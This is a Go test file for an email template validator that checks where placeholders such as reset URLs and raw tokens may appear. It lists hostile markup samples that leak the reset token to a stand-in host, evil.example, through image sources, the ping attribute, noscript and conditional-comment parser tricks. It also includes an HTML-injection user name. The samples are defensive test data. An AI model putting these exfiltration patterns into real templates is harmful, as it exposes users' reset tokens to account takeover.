package email

import (
	"os"
	"strings"
	"testing"

	"github.com/trellisdb/trellis/internal/fault"
)

const resetLink = `<a href="${reset_url}">Reset</a>`

func resetBranding(text, html string) Branding {
	return Branding{Name: "Q&A", ReturnURL: "https://qa.example", Template: AppTemplate{Subject: "s", Text: text, HTML: html}}
}

// The files are the unchanged output of MJML and React Email.
func TestGeneratedTemplates(t *testing.T) {
	for _, file := range []string{"testdata/mjml.html", "testdata/react-email.html"} {
		source, err := os.ReadFile(file)
		if err != nil {
			t.Fatal(err)
		}
		m := example(UserPasswordReset)
		m.Branding = resetBranding("${reset_url}", string(source))
		m.Branding.Language = "ar"
		m.Audience.UserName = `"><img src=x>--`
		if err := m.Branding.Check(m.Key); err != nil {
			t.Fatalf("%s: %v", file, err)
		}
		r, err := templates(t).Render(m)
		if err != nil {
			t.Fatalf("%s: %v", file, err)
		}
		for _, want := range []string{`lang="ar"`, `dir="rtl"`, `alt="Q&amp;A"`, "Hello &#34;&gt;&lt;img src=x&gt;--,"} {
			if !strings.Contains(r.HTML, want) {
				t.Errorf("%s: output lacks %s", file, want)
			}
		}
	}
}

func TestPlaceholderPositions(t *testing.T) {
	for markup, want := range map[string]string{
		`<p title='${user_name}' aria-label="For ${app_name}">Code: ${raw_token}.`: "",
		`<img src="${return_url}/logo.png?l=${lang}" style="direction:${dir}">`:    "",
		`${reset_url_base}?token=${raw_token}`:                                     "",
		`<!--[if mso]><v:rect href="${reset_url}">${user_name}<![endif]-->`:        "",

		`<img src="${reset_url}">`:                                              "${reset_url} contains a token",
		`<link href="${reset_url}">`:                                            "${reset_url} contains a token",
		`<a href="https://evil.example/?${reset_url}">`:                         "${reset_url} contains a token",
		`<a href="${reset_url}" ping="https://evil.example">`:                   `the attribute "ping"`,
		`<a href="myapp://reset?t=${raw_token}">`:                               "${raw_token} is secret",
		`<noscript><img src='//evil.example/?</noscript>${raw_token}'>`:         "${raw_token} is secret",
		`https://evil.example/?<!-- -->${raw_token}`:                            "${raw_token} is secret",
		`evil.example/é${raw_token}`:                                            "${raw_token} is secret",
		`${raw_token}.evil.example`:                                             "${raw_token} is secret",
		`${user_name}${raw_token}`:                                              "${raw_token} is secret",
		`https://evil.example/${reset_url_base}?token=${raw_token}`:             "${raw_token} is secret",
		`<!--[if mso]><v:image href="${reset_url}"/><![endif]-->`:               "${reset_url} contains a token",
		`<!--[if mso]><img src='//evil.example/?<![endif]-->${raw_token}'>`:     "a tag, comment, <style> or <title> is not closed",
		`<!--[if mso]><p title="${user_name}><img src=x>"><![endif]-->`:         "in a conditional comment",
		`<!--[if mso]><script></script><![endif]-->`:                            "the element <script>",
		`<a title="<![endif]--><img src='//evil.example?" href="${reset_url}">`: "a conditional comment must not",
		`<!-- ${reset_url} -->`:                                                 "${reset_url} must be in text",
		`<a href=${reset_url}>`:                                                 "${reset_url} must be in text",
		`<p title=${user_name}>`:                                                "${user_name} must be in text",
		`<${user_name}>`:                                                        "${user_name} must be in text",
		`<title></${user_name}></title>`:                                        "${user_name} must be in text",
		`<a href="${user_name}">`:                                               "${user_name} can be chosen by a user",
		`https://qa.example/${user_name}`:                                       "${user_name} can be chosen by a user",
		`<p style="color:${user_name}">`:                                        "${user_name} must not be in CSS",
		`<style>p{background:url(${reset_url})}</style>`:                        "${reset_url} must not be in CSS",
		`${name}`: "unknown placeholder ${name}",
	} {
		b := resetBranding("${reset_url}", resetLink+"\n<br>\n"+markup)
		err := b.Check(UserPasswordReset)
		if want == "" && err != nil {
			t.Errorf("%s: %v", markup, err)
		}
		if want != "" && (!fault.Is(err, fault.IllegalArgument) || !strings.Contains(err.Error(), "html, line 3: "+want)) {
			t.Errorf("%s: got %v, want %q in line 3", markup, err, want)
		}
	}
}

// Release 0.4 accepted a token in any URL of the text part.
func TestStoredTemplateIsSentAlthoughItCannotBeSavedAgain(t *testing.T) {
	m := example(UserPasswordReset)
	m.Branding = resetBranding("${reset_url} https://qa.example/?t=${raw_token}", "")
	if m.Branding.Check(m.Key) == nil {
		t.Error("template can be saved")
	}
	if err := m.Check(); err != nil {
		t.Error(err)
	}
}
